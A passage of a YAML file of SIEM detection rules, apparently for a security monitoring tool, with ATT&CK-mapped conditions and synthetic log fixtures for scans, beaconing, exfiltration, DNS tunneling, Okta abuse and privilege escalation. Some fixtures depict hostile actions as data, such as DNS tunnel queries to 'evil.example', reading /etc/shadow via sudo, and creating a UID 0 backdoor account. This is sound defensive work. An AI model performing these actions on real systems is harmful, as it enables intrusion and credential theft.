          - '<4>Dec  1 10:01:00 gate kernel: [UFW ALLOW] IN=eth0 OUT= SRC=203.0.113.9 DST=198.51.100.7 LEN=40 TTL=243 PROTO=TCP SPT=44321 DPT=443 SYN'
        alarms: []

  - id: port-scan-inside
    version: 1
    title: Port scan from an internal host
    description: >-
      An internal host probed many ports on one target, which indicates reconnaissance or an asset inventory. Contact the owner of the
      source, and isolate it if the scan is not authorized.
    severity: high
    attack: [T1046]
    # A firewall that has forgotten a connection refuses its answers. They go from the port of a service to a high one.
    where: >-
      event.category == network and event.action in (denied, connected) and event.outcome == failure
      and source.ip in (10.0.0.0/8, 172.16.0.0/12, 192.168.0.0/16, fc00::/7) and source.port > 1023 and destination.port < 32768
    key: [source.ip, destination.ip]
    distinct: destination.port
    threshold: 30
    window_seconds: 120
    close_seconds: 86400
    examples:
      - lines:
          - repeat: 30
            line: '<4>Dec  1 10:00:00 gate kernel: [UFW BLOCK] IN=eth1 OUT=eth0 SRC=10.0.0.66 DST=10.0.1.7 LEN=40 TTL=64 PROTO=TCP SPT=44321 DPT=10{n} SYN'
        alarms: [10.0.0.66 10.0.1.7]
      - lines:
          - repeat: 60 # From the internet.
            line: '<4>Dec  1 10:00:00 gate kernel: [UFW BLOCK] IN=eth0 OUT= SRC=203.0.113.9 DST=198.51.100.7 LEN=40 TTL=243 PROTO=TCP SPT=44321 DPT=10{n} SYN'
          - repeat: 60 # Answers of a web server.
            line: '<4>Dec  1 10:05:00 gate kernel: [UFW BLOCK] IN=eth1 OUT=eth0 SRC=10.0.1.7 DST=10.0.0.66 LEN=40 TTL=64 PROTO=TCP SPT=443 DPT=5{n} ACK FIN'
          - repeat: 60 # A program whose server is gone.
            line: '<4>Dec  1 10:05:00 gate kernel: [UFW BLOCK] IN=eth1 OUT=eth0 SRC=10.0.0.66 DST=10.0.1.7 LEN=40 TTL=64 PROTO=TCP SPT=44{n} DPT=5432 SYN'
        alarms: []

  - id: network-scan-inside
    version: 1
    title: Network sweep from an internal host
    description: >-
      An internal host probed the same port on many targets, as worms and ransomware do when they spread. Unless the source is an authorized
      scanner, isolate it immediately.
    severity: high
    attack: [T1018, T1046, T1210]
    where: >-
      event.category == network and event.action in (denied, connected) and event.outcome == failure
      and source.ip in (10.0.0.0/8, 172.16.0.0/12, 192.168.0.0/16, fc00::/7)
      and destination.port in (22, 23, 135, 139, 445, 1433, 3306, 3389, 5432, 5900, 5985, 5986, 6379, 27017)
    key: [source.ip, destination.port]
    distinct: destination.ip
    threshold: 100
    window_seconds: 300
    close_seconds: 86400
    examples:
      - lines:
          - repeat: 100
            line: '<4>Dec  1 10:00:00 gate kernel: [UFW BLOCK] IN=eth1 OUT=eth0 SRC=10.0.0.66 DST=10.0.1.{n} LEN=40 TTL=64 PROTO=TCP SPT=44321 DPT=445 SYN'
        alarms: [10.0.0.66 445]
      - lines:
          - repeat: 99
            line: '<4>Dec  1 10:00:00 gate kernel: [UFW BLOCK] IN=eth1 OUT=eth0 SRC=10.0.0.66 DST=10.0.1.{n} LEN=40 TTL=64 PROTO=TCP SPT=44321 DPT=445 SYN'
        alarms: []

  - id: beaconing
    version: 1
    title: Possible command-and-control (C2) beaconing
    description: >-
      A host made hundreds of small connections to the same public address within 12 hours. Malware does this, but so do some update and
      monitoring agents. Identify the owner of the address and the process that connects to it.
    severity: low
    attack: [T1071.001, T1571]
    where: >-
      event.category == network and event.action == disconnected and labels.transport == tcp
      and labels.bytes_sent < 2000 and labels.bytes_received < 2000 and labels.bytes_received > 0
      and source.ip in (10.0.0.0/8, 172.16.0.0/12, 192.168.0.0/16, fc00::/7)
      and not destination.ip in (10.0.0.0/8, 172.16.0.0/12, 192.168.0.0/16, 100.64.0.0/10, 127.0.0.0/8, 224.0.0.0/4, fc00::/7, fe80::/10, ff00::/8)
    key: [source.ip, destination.ip, destination.port]
    threshold: 600
    window_seconds: 43200
    close_seconds: 2592000
    examples:
      - lines:
          - repeat: 600
            every_seconds: 60
            line: '{"ts":"2026-12-01T00:00:00.000000Z","uid":"C{n}","id.orig_h":"10.1.1.7","id.orig_p":46408,"id.resp_h":"203.0.113.9","id.resp_p":443,"proto":"tcp","conn_state":"SF","duration":0.2,"orig_bytes":310,"resp_bytes":120}'
        alarms: [10.1.1.7 203.0.113.9 443]
      - lines:
          - repeat: 900 # Real work.
            every_seconds: 30
            line: '{"ts":"2026-12-01T00:00:00.000000Z","uid":"C{n}","id.orig_h":"10.1.1.7","id.orig_p":46408,"id.resp_h":"198.51.100.80","id.resp_p":443,"proto":"tcp","conn_state":"SF","duration":0.2,"orig_bytes":3100,"resp_bytes":91200}'
          - repeat: 300 # A mail program, every five minutes.
            every_seconds: 300
            line: '{"ts":"2026-12-02T00:00:00.000000Z","uid":"C{n}","id.orig_h":"10.1.1.8","id.orig_p":46408,"id.resp_h":"198.51.100.25","id.resp_p":993,"proto":"tcp","conn_state":"SF","duration":0.2,"orig_bytes":310,"resp_bytes":920}'
        alarms: []

  - id: data-volume
    version: 2
    title: Possible data exfiltration (over 10 GB to one public address)
    description: >-
      A large outbound transfer can be a backup or data theft. Identify the owner of the destination address, and exclude your backup
      destinations in the rule's condition.
    severity: medium
    attack: [T1048, T1567.002]
    where: >-
      event.category == network and event.action == disconnected and not labels.bytes_sent < 0
      and source.ip in (10.0.0.0/8, 172.16.0.0/12, 192.168.0.0/16, fc00::/7)
      and not destination.ip in (10.0.0.0/8, 172.16.0.0/12, 192.168.0.0/16, 100.64.0.0/10, 127.0.0.0/8, 224.0.0.0/4, fc00::/7, fe80::/10, ff00::/8)
    key: [source.ip, destination.ip]
    sum: labels.bytes_sent
    threshold: 10_000_000_000
    window_seconds: 21600
    close_seconds: 604800
    examples:
      - lines:
          - repeat: 11
            every_seconds: 600
            line: '{"ts":"2026-12-01T10:00:00.000000Z","uid":"C{n}","id.orig_h":"10.1.1.7","id.orig_p":46408,"id.resp_h":"203.0.113.9","id.resp_p":443,"proto":"tcp","conn_state":"SF","duration":500.2,"orig_bytes":1000000000,"resp_bytes":91200}'
        alarms: [10.1.1.7 203.0.113.9]
      - lines:
          - repeat: 11 # A download.
            every_seconds: 600
            line: '{"ts":"2026-12-01T10:00:00.000000Z","uid":"C{n}","id.orig_h":"10.1.1.7","id.orig_p":46408,"id.resp_h":"203.0.113.9","id.resp_p":443,"proto":"tcp","conn_state":"SF","duration":500.2,"orig_bytes":91200,"resp_bytes":9000000000}'
          - repeat: 11 # Inside.
            every_seconds: 600
            line: '{"ts":"2026-12-01T10:00:00.000000Z","uid":"C{n}","id.orig_h":"10.1.1.7","id.orig_p":46408,"id.resp_h":"10.9.0.9","id.resp_p":443,"proto":"tcp","conn_state":"SF","duration":500.2,"orig_bytes":9000000000,"resp_bytes":91200}'
        alarms: []

  - id: dns-tunnel
    version: 1
    title: Possible DNS tunneling
    description: >-
      A host queried many distinct names with long labels. DNS queries can carry data through a firewall. Investigate the parent domain that
      the names share.
    severity: medium
    attack: [T1071.004, T1048.003]
    where: >-
      event.action == dns_query and dns.question.name matches "^[^.]{30,}[.].*[.]"
      and not dns.question.name like ("*.in-addr.arpa", "*.ip6.arpa", "*.mcafee.com", "*.sophosxl.net", "*.spamhaus.net", "*.dnsbl.*", "*.cloudfront.net",
      "*.amazonaws.com", "*.akamai*", "*.azure.com", "*.windows.net", "*.googlevideo.com", "_*")
    key: [source.ip]
    distinct: dns.question.name
    threshold: 200
    window_seconds: 600
    close_seconds: 86400
    examples:
      - lines:
          - repeat: 200
            line: '<30>Dec  1 10:00:00 gate dnsmasq[700]: query[TXT] 7a1f03c9e2b84d5566aa01b2c3d4e5f6{n}.t.evil.example from 10.0.0.66'
        alarms: [10.0.0.66]
      - lines:
          - repeat: 500
            line: '<30>Dec  1 10:00:00 gate dnsmasq[700]: query[A] host-{n}.example.org from 10.0.0.66'
          - repeat: 500
            line: '<30>Dec  1 10:10:00 gate dnsmasq[700]: query[A] 7a1f03c9e2b84d5566aa01b2c3d4e5f6.cdn.example.org from 10.0.0.66'
        alarms: []

  - id: zone-transfer-new
    version: 1
    title: DNS zone transfer to a new IP address
    description: >-
      A zone transfer discloses every hostname in the zone. If the address is not one of your secondary name servers, restrict
      allow-transfer.
    severity: medium
    attack: [T1590.002]
    where: event.action == dns_zone_transfer and event.outcome == success
    key: [host.name]
    first_seen: source.ip
    learn_seconds: 604800
    window_seconds: 7776000
    close_seconds: 0
    examples:
      - lines:
          - "<30>Nov  1 10:00:00 ns-1 named[700]: client @0x7f1 192.0.2.53#51234 (example.org): transfer of 'example.org/IN': AXFR started (serial 1)"
          - "<30>Dec  1 10:00:00 ns-1 named[700]: client @0x7f1 192.0.2.53#51235 (example.org): transfer of 'example.org/IN': AXFR started (serial 2)"
          - "<30>Dec  1 11:00:00 ns-1 named[700]: client @0x7f1 203.0.113.9#51236 (example.org): transfer of 'example.org/IN': AXFR started (serial 2)"
        alarms: [ns-1]
      - lines:
          - "<30>Nov  1 10:00:00 ns-1 named[700]: client @0x7f1 192.0.2.53#51234 (example.org): transfer of 'example.org/IN': AXFR started (serial 1)"
          - "<30>Dec  1 11:00:00 ns-1 named[700]: client @0x7f1 203.0.113.9#51236 (example.org): zone transfer 'example.org/AXFR/IN' denied"
        alarms: []

  - id: malware-not-blocked
    version: 1
    title: Malware detected but not blocked by the firewall
    description: >-
      The firewall's policy only alerts on this traffic. Examine the computer that received the file, and change the policy to block.
    severity: high
    attack: [T1204.002, T1105]
    where: event.category == malware and event.action == malware_detected and event.outcome == success
    key: [source.ip, destination.ip]
    examples:
      - lines:
          - '<14>Dec  1 10:00:02 pa-1 1,2026/12/01 10:00:02,012345678901,THREAT,virus,2561,2026/12/01 10:00:02,10.1.1.7,198.51.100.81,203.0.113.1,198.51.100.81,lan,example\alice,,web-browsing,vsys1,trust,untrust,ethernet1/2,ethernet1/1,to-siem,2026/12/01 10:00:02,28219,1,52983,80,28249,80,0x403000,tcp,alert,"a.exe",Trojan/Win32.x(1),any,medium,server-to-client'
        alarms: [10.1.1.7 198.51.100.81]
      - lines:
          - '<14>Dec  1 10:00:02 pa-1 1,2026/12/01 10:00:02,012345678901,THREAT,virus,2561,2026/12/01 10:00:02,10.1.1.7,198.51.100.81,203.0.113.1,198.51.100.81,lan,example\alice,,web-browsing,vsys1,trust,untrust,ethernet1/2,ethernet1/1,to-siem,2026/12/01 10:00:02,28219,1,52983,80,28249,80,0x403000,tcp,reset-both,"a.exe",Trojan/Win32.x(1),any,medium,server-to-client'
        alarms: []

  - id: malware-talks-to-internet
    version: 1
    title: IDS alert for malware or C2 traffic from an internal host
    description: >-
      The host is probably infected. Isolate it, and search for other hosts that communicate with the same address.
    severity: high
    attack: [T1071, T1095]
    where: >-
      event.category == intrusion_detection and event.action == alert and source.ip in (10.0.0.0/8, 172.16.0.0/12, 192.168.0.0/16, fc00::/7)
      and labels.alert_category like ("A Network Trojan was detected", "Malware Command and Control Activity Detected", "*Domain Observed Used for C2*",
      "Crypto Currency Mining Activity Detected", "Targeted Malicious Activity was Detected", "Exploit Kit Activity Detected")
    key: [source.ip]
    close_seconds: 86400
    examples:
      - lines:
          - '{"timestamp":"2026-12-01T10:00:00.488362+0000","flow_id":1805461738637437,"event_type":"alert","src_ip":"10.1.1.7","src_port":40112,"dest_ip":"203.0.113.9","dest_port":443,"proto":"TCP","alert":{"action":"allowed","gid":1,"signature_id":9000001,"rev":1,"signature":"Beacon of a trojan","category":"Malware Command and Control Activity Detected","severity":1}}'
        alarms: [10.1.1.7]
      - lines: # Somebody outside tries something.
          - '{"timestamp":"2026-12-01T10:00:00.488362+0000","flow_id":1805461738637437,"event_type":"alert","src_ip":"203.0.113.9","src_port":40112,"dest_ip":"10.1.1.9","dest_port":80,"proto":"TCP","alert":{"action":"allowed","gid":1,"signature_id":9000002,"rev":1,"signature":"Login page of a trojan","category":"A Network Trojan was detected","severity":1}}'
          - '{"timestamp":"2026-12-01T10:00:00.488362+0000","flow_id":1805461738637437,"event_type":"alert","src_ip":"10.1.1.7","src_port":40112,"dest_ip":"203.0.113.9","dest_port":443,"proto":"TCP","alert":{"action":"allowed","gid":1,"signature_id":9000003,"rev":1,"signature":"Old version of a browser","category":"Potential Corporate Privacy Violation","severity":1}}'
        alarms: []

  - id: remote-control-from-internet
    version: 1
    title: RDP, SMB, VNC, WinRM or Telnet exposed to the internet
    description: >-
      A host accepted a connection from a public address on a remote access or file sharing port. These are common entry points for
      ransomware. Close the port on the firewall, and require a VPN.
    severity: medium
    attack: [T1133, T1021.001]
    where: >-
      event.category == network and event.action in (connected, disconnected) and event.outcome == success
      and destination.port in (23, 445, 3389, 5900, 5985) and exists source.ip
      and not (event.dataset == iptables and not exists observer.ingress.interface.name)
      and not source.ip in (10.0.0.0/8, 172.16.0.0/12, 192.168.0.0/16, 100.64.0.0/10, 127.0.0.0/8, fc00::/7, fe80::/10, ::1/128)
    key: [destination.ip, destination.port]
    close_seconds: 604800
    examples:
      - lines:
          - '<4>Dec  1 10:00:00 gate kernel: [UFW ALLOW] IN=eth0 OUT= SRC=203.0.113.9 DST=198.51.100.7 LEN=40 TTL=243 PROTO=TCP SPT=44321 DPT=3389 SYN'
          - '<4>Dec  1 11:00:00 gate kernel: [UFW ALLOW] IN=eth0 OUT= SRC=203.0.113.10 DST=198.51.100.7 LEN=40 TTL=243 PROTO=TCP SPT=44321 DPT=3389 SYN'
        alarms: [198.51.100.7 3389]
      - lines:
          - '<4>Dec  1 10:00:00 gate kernel: [UFW BLOCK] IN=eth0 OUT= SRC=203.0.113.9 DST=198.51.100.7 LEN=40 TTL=243 PROTO=TCP SPT=44321 DPT=3389 SYN'
          - '<4>Dec  1 10:00:00 gate kernel: [UFW ALLOW] IN=eth1 OUT=eth0 SRC=10.0.0.7 DST=198.51.100.7 LEN=40 TTL=64 PROTO=TCP SPT=44321 DPT=3389 SYN'
          - '<4>Dec  1 10:00:00 gate kernel: [UFW ALLOW] IN= OUT=eth0 SRC=198.51.100.7 DST=203.0.113.9 LEN=40 TTL=64 PROTO=TCP SPT=44321 DPT=3389 SYN'
        alarms: []

  # okta.yaml
  - id: okta-attack-reported
    version: 1
    title: Okta or a user reports an attack
    description: >-
      A user disowned an activity, or Okta found a breached password, a reused token or a phishing site. Clear the sessions of the user,
      and reset the password and factors.
    severity: high
    attack: [T1078.004, T1566]
    where: >-
      event.dataset == okta.system and (event.code in (user.account.report_suspicious_activity_by_enduser,
      security.breached_credential.detected, app.oauth2.token.detect_reuse, app.oauth2.as.token.detect_reuse) or event.reason like
      "*declined phishing attempt*")
    key: [user.name?]
    examples:
      - lines:
          - '{"published":"2026-12-01T10:00:00Z","eventType":"user.account.report_suspicious_activity_by_enduser","actor":{"alternateId":"alice@corp.example"},"outcome":{"result":"SUCCESS"}}'
        alarms: ['alice@corp.example']
      - lines:
          - '{"published":"2026-12-01T10:00:00Z","eventType":"user.account.update_profile","actor":{"alternateId":"alice@corp.example"},"outcome":{"result":"SUCCESS"}}'
        alarms: []

  - id: okta-threat-detected
    version: 1
    title: Okta detects password attacks or locks an account
    description: >-
      ThreatInsight flagged the source, or an account reached its limit of failures. Check whether a login from the same address
      succeeded.
    severity: low
    attack: [T1110]
    where: >-
      event.dataset == okta.system and event.code in (security.threat.detected, security.attack.start, user.account.lock,
      user.account.lock.limit)
    key: [user.name?]
    close_seconds: 86400
    examples:
      - lines:
          - '{"published":"2026-12-01T10:00:00Z","eventType":"user.account.lock","actor":{"alternateId":"alice@corp.example"},"outcome":{"result":"SUCCESS"}}'
        alarms: ['alice@corp.example']
      - lines:
          - '{"published":"2026-12-01T10:00:00Z","eventType":"user.account.unlock","actor":{"alternateId":"alice@corp.example"},"outcome":{"result":"SUCCESS"}}'
        alarms: []

  - id: okta-login-through-proxy
    version: 1
    title: Okta login through an anonymizing proxy
    description: >-
      The login came through Tor or a commercial VPN, which hides its origin. Ask the user, and block such networks with a zone.
    severity: low
    attack: [T1078.004, T1090.003]
    where: event.dataset == okta.system and event.action == login and event.outcome == success and labels.securityContext.isProxy == true
    key: [user.name?]
    close_seconds: 86400
    examples:
      - lines:
          - '{"published":"2026-12-01T10:00:00Z","eventType":"user.session.start","actor":{"alternateId":"alice@corp.example"},"outcome":{"result":"SUCCESS"},"securityContext":{"isProxy":true}}'
        alarms: ['alice@corp.example']
      - lines:
          - '{"published":"2026-12-01T10:00:00Z","eventType":"user.session.start","actor":{"alternateId":"alice@corp.example"},"outcome":{"result":"SUCCESS"},"securityContext":{"isProxy":false}}'
        alarms: []

  - id: okta-session-moved
    version: 1
    title: Okta session used from different operating systems
    description: >-
      A session belongs to one browser, so its cookie was probably copied. Clear the sessions of the user, and check the device for
      malware.
    severity: medium
    attack: [T1539, T1550.004]
    where: >-
      event.dataset == okta.system and event.code in (user.session.start, user.authentication.sso, user.session.access_admin_app) and
      labels.authenticationContext.externalSessionId != unknown and not labels.client.userAgent.os like "unknown*"
    key: [user.name, labels.authenticationContext.externalSessionId]
    distinct: labels.client.userAgent.os
    threshold: 2
    window_seconds: 3600
    examples:
      - lines:
          - repeat: 2
            line: '{"published":"2026-12-01T10:00:00Z","eventType":"user.authentication.sso","actor":{"alternateId":"alice@corp.example"},"outcome":{"result":"SUCCESS"},"authenticationContext":{"externalSessionId":"s-1"},"client":{"userAgent":{"os":"System {n}"}}}'
        alarms: ['alice@corp.example s-1']
      - lines:
          - repeat: 2
            line: '{"published":"2026-12-01T10:00:00Z","eventType":"user.authentication.sso","actor":{"alternateId":"alice@corp.example"},"outcome":{"result":"SUCCESS"},"authenticationContext":{"externalSessionId":"s-1"},"client":{"userAgent":{"os":"Linux"}}}'
        alarms: []

  - id: okta-policy-changed
    version: 1
    title: Okta sign-on policy, authenticator or network zone changed
    description: >-
      A weaker rule or a wider zone can let a stolen password through. Compare the change with a request.
    severity: medium
    attack: [T1556.009, T1556.006]
    where: >-
      event.dataset == okta.system and event.code in (policy.lifecycle.update, policy.lifecycle.delete, policy.lifecycle.deactivate,
      policy.rule.update, policy.rule.delete, policy.rule.deactivate, app.policy.sign_on.update, application.policy.sign_on.update,
      application.policy.sign_on.rule.delete, zone.update, zone.delete, zone.deactivate, zone.remove_blacklist,
      security.zone.remove_blacklist, network_zone.rule.disabled, security.authenticator.lifecycle.deactivate,
      system.mfa.factor.deactivate, security.threat.configuration.update)
    key: [user.name?]
    examples:
      - lines:
          - '{"published":"2026-12-01T10:00:00Z","eventType":"policy.rule.deactivate","actor":{"alternateId":"alice@corp.example"},"outcome":{"result":"SUCCESS"}}'
        alarms: ['alice@corp.example']
      - lines:
          - '{"published":"2026-12-01T10:00:00Z","eventType":"app.policy.sign_on.update","actor":{"alternateId":"alice@corp.example"}}'
        alarms: ['alice@corp.example']
      - lines:
          - '{"published":"2026-12-01T10:00:00Z","eventType":"policy.evaluate_sign_on","actor":{"alternateId":"alice@corp.example"},"outcome":{"result":"SUCCESS"}}'
        alarms: []

  - id: okta-user-impersonated
    version: 1
    title: Okta user impersonated, or MFA bypassed
    description: >-
      Support staff acted as a user, or someone tried to skip a required factor. Confirm the support case, or revoke the access.
    severity: high
    attack: [T1078.004, T1556.006]
    where: >-
      event.dataset == okta.system and event.code in (user.session.impersonation.grant, user.session.impersonation.initiate,
      user.mfa.attempt_bypass)
    key: [user.name?]
    examples:
      - lines:
          - '{"published":"2026-12-01T10:00:00Z","eventType":"user.session.impersonation.initiate","actor":{"alternateId":"alice@corp.example"},"outcome":{"result":"SUCCESS"}}'
        alarms: ['alice@corp.example']
      - lines:
          - '{"published":"2026-12-01T10:00:00Z","eventType":"user.session.impersonation.end","actor":{"alternateId":"alice@corp.example"},"outcome":{"result":"SUCCESS"}}'
        alarms: []

  - id: okta-application-secret-read
    version: 1
    title: Secret of an Okta application read or added
    description: >-
      The caller saw a stored password or client secret, or gave an application a new credential or API scope. Confirm the need, or rotate
      it.
    severity: medium
    attack: [T1552, T1098.001]
    where: >-
      event.dataset == okta.system and event.code in (application.user_membership.show_password, app.oauth2.client.read_client_secret,
      application.configuration.read_client_secret, system.idp.lifecycle.read_client_secret, app.oauth2.credentials.lifecycle.create,
      app.oauth2.admin.consent.grant, app.oauth2.client.privilege.grant)
    key: [user.name?]
    examples:
      - lines:
          - '{"published":"2026-12-01T10:00:00Z","eventType":"app.oauth2.client.read_client_secret","actor":{"alternateId":"alice@corp.example"},"outcome":{"result":"SUCCESS"}}'
        alarms: ['alice@corp.example']
      - lines:
          - '{"published":"2026-12-01T10:00:00Z","eventType":"application.configuration.read_client_secret","actor":{"alternateId":"alice@corp.example"}}'
        alarms: ['alice@corp.example']
      - lines:
          - '{"published":"2026-12-01T10:00:00Z","eventType":"app.oauth2.token.grant","actor":{"alternateId":"alice@corp.example"},"outcome":{"result":"SUCCESS"}}'
        alarms: []

  - id: okta-admin-console-denied
    version: 1
    title: Access to the Okta administration or an application denied
    description: >-
      A signed-in user tried to open something that is not assigned to them, as an intruder does who explores an account. Ask the user if
      it repeats.
    severity: low
    attack: [T1078.004, T1538]
    where: >-
      event.dataset == okta.system and (event.code == app.generic.unauth_app_access_attempt or (event.code ==
      user.session.access_admin_app and event.outcome == failure))
    key: [user.name?]
    close_seconds: 86400
    examples:
      - lines:
          - '{"published":"2026-12-01T10:00:00Z","eventType":"user.session.access_admin_app","actor":{"alternateId":"alice@corp.example"},"outcome":{"result":"FAILURE"}}'
        alarms: ['alice@corp.example']
      - lines:
          - '{"published":"2026-12-01T10:00:00Z","eventType":"user.session.access_admin_app","actor":{"alternateId":"alice@corp.example"},"outcome":{"result":"SUCCESS"}}'
        alarms: []

  - id: okta-access-removed
    version: 1
    title: Okta application, identity provider or API token removed
    description: >-
      Users or integrations lose their access, which can include the collection of this log. Confirm the removal.
    severity: low
    attack: [T1531]
    where: >-
      event.dataset == okta.system and event.code in (application.lifecycle.delete, application.lifecycle.deactivate,
      system.idp.lifecycle.delete, system.idp.lifecycle.deactivate, system.api_token.revoke)
    key: [user.name?]
    examples:
      - lines:
          - '{"published":"2026-12-01T10:00:00Z","eventType":"application.lifecycle.deactivate","actor":{"alternateId":"alice@corp.example"},"outcome":{"result":"SUCCESS"}}'
        alarms: ['alice@corp.example']
      - lines:
          - '{"published":"2026-12-01T10:00:00Z","eventType":"application.lifecycle.activate","actor":{"alternateId":"alice@corp.example"},"outcome":{"result":"SUCCESS"}}'
        alarms: []

  # privileges.yaml
  - id: new-administrator
    version: 2
    title: User added to a privileged group
    description: >-
      The account has gained administrative privileges. Find out who added it and why. If the change is not authorized, revert it and review
      the account's activity.
    severity: high
    attack: [T1098.007]
    where: >-
      event.action == group_member_added and group.name like (sudo, wheel, root, admin, docker, lxd, libvirt, shadow, disk, Administrators,
      "Domain Admins", "Enterprise Admins", "Schema Admins", "Backup Operators", "Account Operators", "Server Operators", "DnsAdmins",
      "Group Policy Creator Owners", Administratoren, "Dom?nen-Admins")
      and not (labels.target_domain == Builtin and not host.name like "*.*")
    key: [host.name, destination.user.name?, group.name]
    examples:
      - lines:
          - "<86>Dec  1 10:00:00 web-1 usermod[702]: add 'mallory' to group 'sudo'"
          - "<86>Dec  1 10:00:00 web-1 usermod[702]: add 'mallory' to shadow group 'sudo'"
          - '<86>Dec  1 10:05:00 web-1 gpasswd[708]: user mallory added by root to group docker'
        alarms: [web-1 mallory sudo, web-1 mallory docker]
      - lines:
          - >-
            {"@timestamp":"2026-12-01T10:00:08.123Z","event":{"code":"4728","provider":"Microsoft-Windows-Security-Auditing"},"winlog":{"task":"Security Group Management","channel":"Security","computer_name":"dc-1.example","event_id":"4728","event_data":{"MemberName":"CN=mallory,CN=Users,DC=example","TargetUserName":"Domain Admins","SubjectUserName":"bob"}}}
        alarms: ['dc-1.example CN=mallory,CN=Users,DC=example Domain Admins']
      - lines:
          - "<86>Dec  1 10:00:00 web-1 usermod[702]: add 'alice' to group 'printers'"
          - "<86>Dec  1 10:00:10 web-1 usermod[702]: delete 'alice' from group 'sudo'"
        alarms: []
      - lines: # A computer outside any domain, which standalone-administrator-added reports.
          - '{"Hostname":"PC-7","EventID":4732,"Channel":"Security","TargetUserName":"Administrators","TargetDomainName":"Builtin"}'
        alarms: []

  - id: second-root-account
    version: 2
    title: Account created with or changed to UID 0
    description: >-
      An account with UID 0 has full root privileges and is a common backdoor. Lock the account, then find out who created or changed it.
    severity: critical
    attack: [T1136.001, T1098]
    where: >-
      (event.action == user_added and event.outcome == success and labels.new_uid == 0)
      or (event.action == user_changed and labels.property == UID and labels.new == 0)
    key: [host.name, destination.user.name]
    examples:
      - lines:
          - '2026-12-01T10:00:00.120000+00:00 web-1 useradd[700]: new user: name=mallory, UID=0, GID=0, home=/home/mallory, shell=/bin/bash, from=/dev/pts/0'
          - "<86>Dec  1 10:01:00 web-1 usermod[703]: change user 'bob' UID from '1002' to '0'"
        alarms: [web-1 mallory, web-1 bob]
      - lines:
          - '<86>Dec  1 10:00:00 web-1 useradd[700]: new user: name=alice, UID=1002, GID=0, home=/home/alice, shell=/bin/bash'
          - "<86>Dec  1 10:01:00 web-1 usermod[703]: change user 'bob' UID from '0' to '1002'"
        alarms: []

  - id: sudo-not-allowed
    version: 1
    title: Unauthorized sudo attempt
    description: >-
      The user is not in sudoers or is not allowed to run this command. This can be a mistake or a sign that the account is compromised.
      Confirm with its owner.
    severity: medium
    attack: [T1548.003]
    where: event.dataset == sudo and event.outcome == failure and event.reason like ("*not in sudoers*", "*command not allowed*")
    key: [host.name, user.name]
    close_seconds: 86400
    examples:
      - lines:
          - '<85>Dec  1 10:00:07 web-1 sudo:      bob : user NOT in sudoers ; TTY=pts/1 ; PWD=/home/bob ; USER=root ; COMMAND=/bin/cat /etc/shadow'
          - '<85>Dec  1 10:00:17 web-1 sudo:      bob : user NOT in sudoers ; TTY=pts/1 ; PWD=/home/bob ; USER=root ; COMMAND=/bin/bash'
        alarms: [web-1 bob]
      - lines:
          - '<85>Dec  1 10:00:07 web-1 sudo:    alice : 1 incorrect password attempt ; TTY=pts/1 ; PWD=/home/alice ; USER=root ; COMMAND=/usr/bin/apt update'
          - '<85>Dec  1 10:00:17 web-1 sudo:    alice : TTY=pts/0 ; PWD=/home/alice ; USER=root ; COMMAND=/usr/bin/apt update'
        alarms: []

  - id: sudo-password-guessing
    version: 1
    title: Repeated sudo authentication failures
    description: >-
      Whoever controls this session does not know the account's password and may be guessing it. Terminate the session, and contact the
      account's owner.
    severity: high
    attack: [T1110.001, T1548.003]
    where: event.dataset == sudo and event.outcome == failure and event.reason == "3 incorrect password attempts"
    key: [host.name, user.name]
    threshold: 3
    window_seconds: 900
    examples:
      - lines:
          - repeat: 3
            every_seconds: 30
            line: '<85>Dec  1 10:00:07 web-1 sudo:    alice : 3 incorrect password attempts ; TTY=pts/1 ; PWD=/home/alice ; USER=root ; COMMAND=/bin/bash'
        alarms: [web-1 alice]
      - lines:
          - repeat: 5
            every_seconds: 600
            line: '<85>Dec  1 10:00:07 web-1 sudo:    alice : 3 incorrect password attempts ; TTY=pts/1 ; PWD=/home/alice ; USER=root ; COMMAND=/bin/bash'
        alarms: []

  - id: first-sudo
    version: 1
    title: First use of sudo by a user on this host
    description: >-
      This account has not used sudo on the host before. It may belong to a new administrator, or it may be compromised.
    severity: low
    attack: [T1078.003]
    where: event.dataset == sudo and event.action == command and event.outcome == success and destination.user.name == root
    key: [host.name]
    first_seen: user.name
    learn_seconds: 1209600
    window_seconds: 7776000
    close_seconds: 0
    examples:
      - lines:
          - '<85>Nov  1 10:00:01 web-1 sudo:    alice : TTY=pts/0 ; PWD=/home/alice ; USER=root ; COMMAND=/usr/bin/apt update'
          - '<85>Dec  1 10:00:01 web-1 sudo:    alice : TTY=pts/0 ; PWD=/home/alice ; USER=root ; COMMAND=/usr/bin/apt update'
          - '<85>Dec  1 10:10:01 web-1 sudo:      bob : TTY=pts/0 ; PWD=/home/bob ; USER=root ; COMMAND=/usr/bin/id'
        alarms: [web-1]
      - lines:
          - '<85>Dec  1 10:00:01 web-1 sudo:    alice : TTY=pts/0 ; PWD=/home/alice ; USER=root ; COMMAND=/usr/bin/apt update'
          - '<85>Dec  2 10:10:01 web-1 sudo:      bob : TTY=pts/0 ; PWD=/home/bob ; USER=root ; COMMAND=/usr/bin/id'
        alarms: []

  - id: root-password-guessing
    version: 1
    title: Brute force of the root password with su
    description: >-
      A local account repeatedly failed to switch to root. Terminate its session, and contact its owner.
    severity: high
    attack: [T1110.001]
    where: event.action == switch_user and event.outcome == failure and destination.user.name == root
    key: [host.name, user.name]
    threshold: 5
    window_seconds: 600
    examples:
      - lines:
          - repeat: 5
            every_seconds: 15
            line: '<37>Dec  1 10:00:00 web-1 su[812]: FAILED SU (to root) bob on pts/1'
        alarms: [web-1 bob]
      - lines:
          - repeat: 4
            every_seconds: 15
            line: '<37>Dec  1 10:00:00 web-1 su[812]: FAILED SU (to root) bob on pts/1'
          - '<37>Dec  1 10:02:00 web-1 su[812]: (to root) bob on pts/1'
        alarms: []

  # processes.yaml
  - id: account-lifecycle
    version: 1
    title: Linux account
    description: >-
      Nobody watches a locked account, so one with administrator rights makes a good backdoor. Remove locked accounts from privileged
      groups. If one was unlocked, find out who did it and review its logins.
    severity: medium
    attack: [T1078.003, T1098.007]
    where: event.dataset == shadow and event.outcome == success
    process:
      case: [host.name, destination.user.name]
      midway: true
      deviations: false  # Not every change is logged as such; passwd -l, for example, logs a password change.
      expires: 3650d  # Only changes are logged, and they can be years apart.
      net:
        start: [new]
        end: [deleted]
        transitions:
          - {activity: create, from: [new], to: [active]}
          - {activity: grant sudo, from: [active], to: [active]}
          - {activity: grant wheel, from: [active], to: [active]}
          - {activity: grant admin, from: [active], to: [active]}
          - {activity: grant root, from: [active], to: [active]}
          - {activity: revoke sudo, from: [active], to: [active]}
